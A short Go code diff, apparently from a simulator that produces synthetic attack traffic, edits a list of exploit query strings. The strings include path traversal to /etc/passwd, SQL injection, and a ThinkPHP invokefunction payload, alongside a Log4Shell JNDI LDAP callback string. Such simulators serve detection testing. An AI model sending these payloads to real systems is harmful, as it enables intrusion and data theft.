@@ -104,8 +104,8 @@ func (o *office) attack(name string, n int) {
 	case "exploit-answered":
 		o.http(foe, "GET",
 			"/get.jsp",
-			pick("?f=../../etc/passwd", "?id=1+UNION+SELECT+2", "?f=../WEB-INF/web.xml", "?s=app/invokefunction",
-				"?id=1+or+1=1"),
+			pick("?f=../../etc/passwd", "?id=1+UNION+SELECT+2", "?f=../WEB-INF/web.xml",
+				`?s=index/\think\app/invokefunction&function=phpinfo`, "?id=1+or+1=1"),
 			200)
 	case "exploit-called-back":
 		o.add("http", foe, me, 80, event.UserAgentOriginal, "${jndi:ldap://"+foe+"/a}")
